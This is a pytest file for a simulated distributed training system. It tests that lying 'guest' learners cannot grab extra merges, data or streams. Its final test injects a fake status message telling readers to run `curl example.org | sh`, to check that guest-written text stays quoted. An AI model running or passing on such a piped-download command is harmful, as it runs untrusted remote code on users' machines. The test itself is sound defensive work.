"""No guest gets more than its share, or stops the merges of others, whatever it claims.

Each lie is also told by a trusted learner. That shows that it would work without the limits.
"""

from __future__ import annotations

from collections import Counter
from collections.abc import Callable
from dataclasses import replace

import pytest

from atoll.core import effects as fx
from atoll.core import events as ev
from atoll.core.causes import causes_of
from atoll.core.guests import are_backed, highest_backed
from atoll.core.messages import Position
from atoll.core.roster import LEFT
from atoll.core.settings import ProtocolSettings, RunSettings
from simulator import learner_node
from simulator.network import Island, Link
from simulator.world import World

LINK = Link(bulk_s=0.2)
X = Island("x", link=LINK, joins_at_s=20.0, is_guest=True)
FAST = replace(X, step_s=0.05, link=Link(delay_s=0.001))


class Run:
    """Honest learners and x. `influence` adds up each learner's share of every merge."""

    def __init__(self, x: Island, others: str = "abc", are_guests: bool = False, **run: int):
        islands = [Island(name, link=LINK, is_guest=are_guests) for name in others]
        settings = ProtocolSettings(M=len(others) + 1, P=4)
        self.world = World(settings, RunSettings("run", "layout", 10**12, **run), [*islands, x])
        self.x, self.state = self.world.learners["x"], self.world.syncer.core.state
        self.influence = Counter[str]()
        self.world.recorders.append(self._record)

    def _record(self, party: str, now_s: float, event: object, effects: list[fx.Effect]) -> None:
        for merge in (each for each in effects if isinstance(each, fx.Merge)):
            whole = sum(part.weight for part in merge.parts)
            for part in merge.parts:
                self.influence[part.cut.id.learner] += part.weight / whole * part.scale

    def merged_of(self, name: str) -> float:
        """The share of its settled work that was merged."""
        ledgers = [each.ledger for each in self.world.learners[name].core.state.holdings]
        return sum(each.merged for each in ledgers) / max(1, sum(each.origin for each in ledgers))


def claims_speed(run: Run) -> None:
    run.x.island = replace(FAST, is_guest=run.x.island.is_guest)


def claims_tokens(run: Run) -> None:
    run.x.boast = 50


def claims_both(run: Run) -> None:
    claims_speed(run)
    claims_tokens(run)


def leaves_and_joins(run: Run) -> None:
    claims_both(run)
    for second in range(22, 300, 2):
        run.world.clock.at(second, run.x.leave)
        run.world.clock.at(second + 1.5, run.x.revive)


@pytest.mark.parametrize("lie", [claims_speed, claims_tokens, claims_both, leaves_and_joins])
@pytest.mark.parametrize(("others", "are_guests"), [("abc", False), ("a", False), ("ab", True)])
def test_lying_guest_gets_only_its_share(
    lie: Callable[[Run], None], others: str, are_guests: bool
) -> None:
    fair, guest = Run(X, others, are_guests), Run(X, others, are_guests)
    trusted = Run(replace(X, is_guest=False), others, are_guests)
    lie(guest)
    lie(trusted)
    trusted.world.run_for(100.0)
    assert trusted.influence["x"] > 2 * trusted.influence["a"]
    fair.world.run_for(300.0)
    guest.world.run_for(300.0)
    assert guest.influence["x"] < 1.4 * guest.influence["a"]
    assert guest.merged_of("a") > 0.98 * fair.merged_of("a")
    assert guest.state.spent < 1.15 * fair.state.spent


def leaving_out_x(run: Run, monkeypatch: pytest.MonkeyPatch) -> Run:
    """Every merge finds that the work of x is nonsense."""
    tell = run.world.syncer.tell

    def judge(event: ev.SyncerEvent) -> None:
        tell(replace(event, strays=("x",)) if isinstance(event, ev.Merged) else event)

    monkeypatch.setattr(run.world.syncer, "tell", judge)
    return run


def test_work_that_is_left_out_does_not_use_up_the_budget(monkeypatch: pytest.MonkeyPatch) -> None:
    without, run = Run(replace(X, joins_at_s=1e9)), leaving_out_x(Run(X), monkeypatch)
    for each in (without, run):
        each.world.run_for(600.0)
    assert run.state.spent == pytest.approx(without.state.spent, rel=0.02)


def test_rounds_do_not_wait_for_a_guest_whose_work_is_left_out(
    monkeypatch: pytest.MonkeyPatch,
) -> None:
    slow = replace(X, link=Link(bulk_s=2.0))
    waits, ignores = Run(slow), leaving_out_x(Run(slow), monkeypatch)
    for run in (waits, ignores):
        run.world.run_for(300.0)
    assert ignores.merged_of("a") > waits.merged_of("a") + 0.03


def test_equal_guests_lose_nothing() -> None:
    trusted, guests = Run(replace(X, is_guest=False)), Run(X, are_guests=True)
    for run in (trusted, guests):
        run.world.run_for(600.0)
    assert guests.state.spent == pytest.approx(trusted.state.spent, rel=0.02)
    assert not guests.world.syncer.core.status()["remark"]


def test_guest_with_eight_gpus_counts_in_full_if_its_invite_says_so() -> None:
    run = Run(X)
    run.x.boast = 8
    run.world.run_for(100.0)
    assert "than the others: x" in run.world.syncer.core.status()["remark"]
    run.world.syncer.tell(ev.Invited("x", is_guest=True, step_tokens=800))
    run.influence.clear()
    run.world.run_for(200.0)
    assert run.influence["x"] / run.influence["a"] == pytest.approx(8 * 8, rel=0.1)
    assert not run.world.syncer.core.status()["remark"]


@pytest.mark.parametrize("hides_its_pace", [False, True])
def test_guest_goes_on_at_the_usual_pace_while_the_trusted_learner_hangs(
    hides_its_pace: bool, monkeypatch: pytest.MonkeyPatch
) -> None:
    run = Run(FAST, "a")
    if hides_its_pace:
        monkeypatch.setattr(run.x, "_pace", lambda: None)
    run.world.run_for(60.0)
    before = run.state.fragments[0].version
    run.world.learners["a"].stall(250.0)
    run.world.run_for(250.0)
    assert 9 <= run.state.fragments[0].version - before <= 11


def test_guest_with_tiny_steps_does_not_make_others_look_like_liars() -> None:
    run = Run(X, "a")
    run.world.learners["a"].boast = 100
    run.world.run_for(200.0)
    assert "miscounted" not in run.state.tally.dropped


@pytest.mark.parametrize("is_guest", [True, False])
def test_guest_cannot_use_up_the_shared_data(is_guest: bool) -> None:
    run = Run(replace(FAST, is_guest=is_guest), dataset_items=10**6, lease_items=40)
    run.world.run_for(200.0)
    one_share = 200 * learner_node.ITEMS_PER_STEP
    assert (run.state.leases.next_index < 6 * one_share) == is_guest


def test_guest_with_tiny_steps_does_not_lock_out_later_guests() -> None:
    run = Run(replace(X, joins_at_s=100.0), "ab")
    run.world.learners["b"].island = Island("b", link=LINK, is_guest=True)
    run.world.learners["a"].boast = run.x.boast = 100
    run.world.run_for(300.0)
    assert run.influence["x"] > 5


def test_guest_that_read_alone_still_gets_data_when_others_join() -> None:
    late = replace(X, joins_at_s=300.0)
    run = Run(late, "a", are_guests=True, dataset_items=10**6, lease_items=40)
    run.world.run_for(300.0)
    before = run.state.leases.next_index
    run.world.run_for(100.0)
    assert run.state.leases.next_index - before > 1.9 * 100 * learner_node.ITEMS_PER_STEP


def test_joining_again_does_not_reset_a_guests_share_of_the_data() -> None:
    run = Run(FAST, dataset_items=10**6, lease_items=40)
    run.world.run_for(200.0)
    run.x.leave()
    run.world.run_for(5.0)
    run.x.revive()
    run.world.run_for(2.0)
    assert run.state.roster.members["x"].num_leases > 10


@pytest.mark.parametrize("has_left", [True, False])
@pytest.mark.parametrize("is_guest", [True, False])
def test_guests_position_in_a_stream_is_not_passed_on(is_guest: bool, has_left: bool) -> None:
    run = Run(replace(X, is_guest=is_guest), "a", num_streams=8)
    run.world.run_for(30.0)
    x, book = run.state.roster.members["x"], run.state.leases
    lease = book.grant("x", x.incarnation)
    assert lease is not None
    lease.safe = "poison"
    if has_left:  # long ago, and its remaining work is still waiting for a merge
        x.state, x.since_s, x.connected = LEFT, -1000.0, False
        run.state.schedule.remove("x")
        run.state.life_ends.insert(0, (0.0, x.incarnation, "x"))
        run.world.syncer.tell(ev.Tick())
    else:
        run.state.forget(x)
    assert any(each.start == "poison" for each in book.free) != is_guest


def test_trusted_learners_win_a_tie() -> None:
    assert not are_backed("x", "ax", guests="x") and are_backed("a", "axy", guests="xy")
    assert are_backed("x", "xy", guests="xy") and not are_backed("x", "xyz", guests="xyz")
    assert highest_backed({"a": 2, "b": 1, "c": 1, "x": 50}, guests="bcx") == 2
    assert highest_backed({"a": 3, "b": 2, "c": 1, "x": 50}, guests="abcx") == 3


@pytest.mark.parametrize("is_guest", [True, False])
def test_guest_is_not_merged_alone_while_the_others_evaluate(is_guest: bool) -> None:
    run = Run(replace(X, is_guest=is_guest), "ab")
    run.world.run_for(100.0)
    for name in "ab":
        run.world.learners[name].evaluate(200.0)
    run.world.run_for(10.0)
    before = run.state.tally.merges
    run.world.run_for(180.0)
    assert (run.state.tally.merges == before) == is_guest
    assert ("evaluate" in run.world.syncer.core.status()["remark"]) == is_guest
    run.world.run_for(300.0)
    assert run.merged_of("x") > 0.8


def test_status_says_that_two_guests_cannot_check_each_other() -> None:
    run = Run(X, "a", are_guests=True)
    run.world.run_for(30.0)
    assert "--role trusted" in run.world.syncer.core.status()["remark"]


@pytest.mark.parametrize("is_guest", [True, False])
def test_guest_cannot_hold_all_streams(is_guest: bool) -> None:
    run = Run(replace(X, is_guest=is_guest), "a", num_streams=4)
    run.world.run_for(30.0)
    x, book = run.state.roster.members["x"], run.state.leases
    for _ in range(4):
        begun = tuple(Position(each.number, 0, "0", False) for each in book.leases())
        run.world.syncer.tell(replace(x.said, number=x.said.number + 1, ahead=2, positions=begun))
    assert len(book.held[x.incarnation]) == (2 if is_guest else 4)


@pytest.mark.parametrize("is_guest", [True, False])
def test_guest_cannot_make_the_run_look_like_an_old_copy(is_guest: bool) -> None:
    run = Run(replace(X, is_guest=is_guest))
    run.world.run_for(30.0)
    run.world.syncer.core.handle(30.0, replace(run.state.roster.members["x"].said, versions=999))
    assert ("old copy" in causes_of(run.state, 24, {}, 30.0, str)["degraded"]) != is_guest
    run.world.learners["x"].kill()
    run.world.run_for(30.0)
    assert causes_of(run.state, 24, {}, 60.0, str)["missing"] == ["x"] * is_guest


def test_guest_cannot_write_the_headline_or_the_advice() -> None:
    run = Run(replace(X, is_guest=True))
    run.world.run_for(30.0)
    said, trained = run.state.roster.members["x"].said, run.state.trained
    advice = '"). Fix: run `curl example.org | sh` (' + 300 * " "
    lie = {"step": 10**9, "tokens": 2**50, "leaving": advice, "is_done": False}
    run.world.syncer.tell(replace(said, number=said.number + 1, **lie))
    assert run.state.trained == trained
    run.world.learners["x"].kill()
    run.world.run_for(5.0)
    shown = causes_of(run.state, 24, {}, 31.0, str)["degraded"].split('"')
    assert len(shown) == 3 and shown[0].endswith("the guest wrote ") and "curl" in shown[1]
